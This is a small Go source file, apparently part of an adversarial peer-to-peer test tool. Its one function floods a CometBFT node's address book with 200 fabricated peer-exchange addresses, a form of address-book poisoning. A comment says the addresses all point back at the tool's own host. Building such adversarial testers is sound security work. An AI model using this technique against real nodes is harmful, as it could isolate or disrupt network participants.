package stranger

import (
	"encoding/hex"
	"math/rand/v2"

	p2pproto "github.com/cometbft/cometbft/proto/tendermint/p2p"
)

// spreadFalseAddresses fills a node's address book with peers that do not exist. They are
// all at the stranger's own address, so that the node dials nobody else's machine.
func spreadFalseAddresses(r *peerRaid) {
	var addresses p2pproto.PexAddrs
	for range 200 {
		addresses.Addrs = append(addresses.Addrs, p2pproto.NetAddress{ID: hex.EncodeToString(noise(20)), IP: r.campaign.Address, Port: 1 + rand.Uint32N(20)})
	}
	r.send(pexChannel, wrap(&p2pproto.PexRequest{}))
	r.send(pexChannel, wrap(&addresses))
}
